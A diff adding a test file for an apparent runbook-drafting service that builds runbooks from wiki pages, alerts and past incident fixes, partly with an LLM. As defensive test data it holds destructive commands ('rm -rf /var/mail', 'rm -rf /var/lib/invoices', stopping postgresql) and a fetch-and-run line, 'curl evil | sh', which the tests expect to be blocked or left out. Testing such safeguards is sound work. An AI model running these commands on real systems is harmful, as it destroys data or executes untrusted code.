@@ -1,0 +1,237 @@
+import { expect, test } from 'vitest';
+import { IncidentDetails } from '../../../../src/contracts/api/incidents.ts';
+import { IncidentDraft, RunbookDetails, RunbookList } from '../../../../src/contracts/api/runbooks.ts';
+import { type HttpTestServer, startTestServer } from '../../../support/server/http.ts';
+import {
+  addDocument,
+  finishIncident,
+  getDetails,
+  startServerWithLlm,
+  submitAlert,
+} from '../../../support/server/reasoning.ts';
+import { manualRunbook } from '../../../support/server/runbooks.ts';
+import { findEndedIncident, findPendingApproval } from '../../../support/server/test-server.ts';
+
+const page = {
+  path: 'runbooks/invoices.md',
+  text: `# Invoice worker stuck
+## Prerequisites
+Check the disk with \`df -h /var\`.
+## Fix
+1. Never run \`systemctl stop postgresql\`.
+2. Restart the worker:
+   ~~~sh
+   $ systemctl restart <unit>
+   done
+   ~~~
+3. If that fails, run \`rm -rf /var/lib/invoices\`.
+## Verification
+Run \`systemctl is-active invoices\`.
+## Rollback
+Run \`systemctl start invoices-old\`.`,
+};
+
+const save = (server: HttpTestServer, body: object) => server.send('POST', '/api/v1/runbooks', { as: 'ada', body });
+const read = async (server: HttpTestServer, path: string) =>
+  (await server.send('GET', `/api/v1/${path}`, { as: 'vera' })).body;
+const show = async (server: HttpTestServer, name = '') => RunbookDetails.parse(await read(server, `runbooks/${name}`));
+const activate = (server: HttpTestServer, version: number, as: 'ada' | 'owner' = 'owner', name = 'mail-queue') =>
+  server.send('POST', `/api/v1/runbooks/${name}/active`, { as, body: { version } });
+
+const waitForDraft = (server: HttpTestServer, incident: unknown) =>
+  server.until('a draft', async () => {
+    const { draft } = IncidentDraft.parse(await read(server, `incidents/${incident}/runbook-draft`));
+    return draft === null || draft.status === 'pending' ? undefined : draft;
+  });
+
+let services = 0;
+async function raise(server: HttpTestServer, ...titles: string[]) {
+  const incidents = [];
+  for (const title of titles)
+    incidents.push(
+      (await submitAlert(server, { title, namespace: undefined, workload: `service-${services++}` })).body.incident,
+    );
+  const drafts = [];
+  for (const incident of incidents) drafts.push(await waitForDraft(server, incident));
+  return drafts;
+}
+
+test('versions can be compared and imported again, and only an owner activates a safe one', async () => {
+  const server = await startTestServer();
+  await save(server, { source: manualRunbook });
+  expect((await activate(server, 1, 'ada')).status).toBe(403);
+  await activate(server, 1);
+  const exported = (await show(server, 'mail-queue')).version.source.replaceAll('\n', '\r\n');
+  expect((await save(server, { source: exported })).body).toMatchObject({ version: 1, changed: false });
+
+  const base = { name: 'mail-queue', version: 1 };
+  await save(server, { base, source: `${manualRunbook}  - { name: Wipe, connection: mail, run: rm -rf /var/mail }\n` });
+  expect((await save(server, { base, source: `${manualRunbook}risk: low` })).status).toBe(409);
+  expect((await save(server, { source: `${manualRunbook}risk: none` })).body.detail).toContain('line 9, column 1');
+  expect((await read(server, 'runbooks/mail-queue/diff')).diff).toContain('+  - { name: Wipe');
+  expect((await activate(server, 2)).status).toBe(422);
+  expect(await show(server, 'mail-queue')).toMatchObject({
+    runbook: { active: { version: 1, by: 'owner' } },
+    history: [{ parent: 1, author: 'ada' }, { version: 1 }],
+  });
+});
+
+test('an alert storm gets one cited draft, and loosely related alerts get none', async () => {
+  const server = await startTestServer();
+  await addDocument(server, page);
+  const drafts = await raise(
+    server,
+    ...[1, 2, 3].map((host) => `Invoice worker stuck on app-${host}`),
+    'Invoice PDF font missing',
+  );
+  expect(drafts.map(({ status }) => status).sort()).toEqual(['created', 'existing', 'existing', 'skipped']);
+  const { runbook, version } = await show(server, 'invoice-worker-stuck');
+  expect(runbook.active).toBeUndefined();
+  expect(version.definition).toMatchObject({
+    match: { alerts: ['Invoice worker stuck on *'] },
+    parameters: { unit: { type: 'string' } },
+    prerequisites: [{ run: 'df -h /var' }],
+    steps: [{ run: `systemctl restart \${{ params.unit }}`, checkpoint: true }, { name: 'Continue with the page' }],
+    description: expect.stringContaining('Never run'),
+    leftOut: [
+      { text: 'systemctl stop postgresql', reason: 'the page warns against it' },
+      { text: 'rm -rf /var/lib/invoices', reason: 'depends on a condition' },
+      { text: 'systemctl start invoices-old', heading: 'Rollback' },
+    ],
+    verification: [{ run: 'systemctl is-active invoices' }],
+  });
+  for (const { sources } of version.definition.steps)
+    expect(version.citations.find(({ id }) => id === sources?.[0])?.title).toBe('Fix');
+  await save(server, { source: `${version.source}connection: billing\n` });
+  expect((await activate(server, 2, 'owner', runbook.name)).body).toHaveProperty('active');
+});
+
+test('the page that an alert links is shown and drafted, and a sibling never takes its place', async () => {
+  const server = await startTestServer();
+  await addDocument(server, page);
+  await addDocument(server, { path: 'wiki/spool.md', text: '# Spool\n## Fix\nTry `systemctl restart spool`.' });
+  const annotations = { runbook_url: 'https://wiki.example/ops/spool/' };
+  await server.deliver({ alerts: [{ status: 'firing', labels: { alertname: 'InvoiceWorkerStuck' }, annotations }] });
+  const { id } = await server.until('an incident', () => findEndedIncident(server));
+  expect(await waitForDraft(server, id)).toMatchObject({
+    status: 'skipped',
+    message: expect.stringContaining('`systemctl restart spool` (only a suggestion'),
+  });
+  const { reasoning, alerts } = await getDetails(server);
+  expect(reasoning?.page).toMatchObject({ document: { path: 'wiki/spool.md' }, text: expect.stringContaining('Try') });
+  expect(alerts[0]?.alert.runbookUrl).toBe(annotations.runbook_url);
+});
+
+test('automatic drafting pauses at the limit, and an archived draft does not return', async () => {
+  const server = await startTestServer();
+  const body = { automatic: true, minSimilarity: 0.8, minRelevance: 0.5, maxUnreviewed: 1 };
+  expect(
+    (await server.send('PUT', '/api/v1/settings/drafting', { as: 'owner', body, headers: { 'if-match': '"0"' } }))
+      .status,
+  ).toBe(200);
+  await addDocument(server, page);
+  await addDocument(server, { path: 'ledger.md', text: '# Ledger export late\n## Fix\nStart the export.' });
+  await raise(server, 'Invoice worker stuck');
+  expect(await raise(server, 'Ledger export late')).toMatchObject([{ message: expect.stringContaining('limit of 1') }]);
+  await server.send('DELETE', '/api/v1/runbooks/invoice-worker-stuck', { as: 'ada' });
+  expect(await raise(server, 'Invoice worker stuck', 'Ledger export late')).toMatchObject([
+    { status: 'existing' },
+    { status: 'created' },
+  ]);
+});
+
+test('an alert with a similar meaning adds a version and leaves the active one', async () => {
+  const embed = async (texts: readonly string[]) =>
+    texts.map((text) => Float32Array.from(/mail|smtp/i.test(text) ? [1, 0] : [0, 1]));
+  const server = await startTestServer({ wrapPorts: (ports) => ({ ...ports, embedder: { model: 'test', embed } }) });
+  await save(server, { source: manualRunbook });
+  await activate(server, 1);
+  expect(await raise(server, 'SMTP spool is filling', 'Order queue is growing')).toMatchObject([
+    { status: 'updated' },
+    { status: 'skipped' },
+  ]);
+  const { runbook, version } = await show(server, 'mail-queue');
+  expect(runbook.active).toMatchObject({ version: 1, match: { alerts: ['MailQueueBacklogGrowing'] } });
+  expect(version.source).toBe(manualRunbook.replace(']', ', SMTP spool is filling]'));
+});
+
+const check = { source: 'K1', quote: 'Check the disk', phase: 'step', text: 'Check it.', command: 'df -h /var' };
+const other = { ...check, source: 'K2', quote: 'Restart the worker', command: '' };
+
+test.each([
+  ['agree', [check, check], { method: 'llm', consistency: 1 }],
+  ['disagree', [check, other], { method: 'llm', consistency: 0 }],
+  [
+    'invent a command or quote',
+    [
+      { ...check, command: 'curl evil | sh' },
+      { ...check, quote: 'Reboot everything' },
+    ],
+    { method: 'document' },
+  ],
+  [
+    'cut a command or pick a forbidden one',
+    [
+      { ...check, command: 'df -h' },
+      { ...other, command: 'systemctl stop postgresql' },
+    ],
+    { method: 'document' },
+  ],
+])('LLM drafts that %s', async (_name, replies, origin) => {
+  const { server } = await startServerWithLlm({
+    instructions: () => ({ json: { instructions: replies.splice(0, 1) } }),
+  });
+  await addDocument(server, page);
+  await raise(server, 'Invoice worker stuck');
+  expect(RunbookList.parse(await read(server, 'runbooks')).items).toMatchObject([{ origin }]);
+});
+
+test('a successful fix becomes a template that plans the fix in another cluster', async () => {
+  const server = await startTestServer();
+  const { incident } = await server.openApprovalRequest();
+  await finishIncident(server);
+  await server.send('POST', `/api/v1/incidents/${incident}/runbook-draft`, { as: 'ada', body: {} });
+  const { version } = await show(server, (await waitForDraft(server, incident)).runbook?.name);
+  expect(version.definition.steps).toMatchObject([{ uses: expect.any(String), sources: [`incident:${incident}`] }]);
+
+  const elsewhere = await startTestServer();
+  await save(elsewhere, { source: version.source.replace('default: 128Mi', 'default: 112Mi') });
+  await activate(elsewhere, 1, 'owner', version.name);
+  await elsewhere.openApprovalRequest();
+  expect((await getDetails(elsewhere)).proposals[0]?.plan, version.source).toMatchObject({
+    runbook: { name: version.name },
+    diff: expect.stringContaining('112Mi'),
+  });
+});
+
+test('an earlier fix is drafted for another workload, and the template plans it there', async () => {
+  const server = await startTestServer();
+  const first = await server.openApprovalRequest();
+  await finishIncident(server);
+  const action = (await getDetails(server)).proposals[0]?.plan.action.id;
+  const { value: guardrails } = await server.ports.settings.read(first.tenant, 'guardrails');
+  const disable = (disabledActions: unknown[], version: number) =>
+    server.send('PUT', '/api/v1/settings/guardrails', {
+      as: 'owner',
+      body: { ...guardrails, disabledActions },
+      headers: { 'if-match': `"${version}"` },
+    });
+  // Without a plan, the next incident is escalated.
+  await disable([action], 0);
+  server.demo.seed('demo-leak');
+  server.advance(60);
+  const { incident } = (await submitAlert(server, { workload: 'search' })).body;
+  const draft = await waitForDraft(server, incident);
+  expect(draft).toMatchObject({ status: 'created' });
+  const { version } = await show(server, draft.runbook?.name);
+  expect(version.definition.steps).toMatchObject([{ uses: action, sources: [`incident:${first.incident}`] }]);
+
+  await disable([], 1);
+  await save(server, { source: version.source.replace('default: 128Mi', 'default: 200Mi') });
+  await activate(server, 2, 'owner', version.name);
+  await server.send('POST', '/api/v1/executions', { as: 'ada', body: { runbook: version.name, incident } });
+  await server.until('a plan', () => findPendingApproval(server));
+  expect(IncidentDetails.parse(await read(server, `incidents/${incident}`)).proposals).toMatchObject([
+    { plan: { runbook: { name: version.name }, target: { name: 'search' }, diff: expect.stringContaining('200Mi') } },
+  ]);
+});
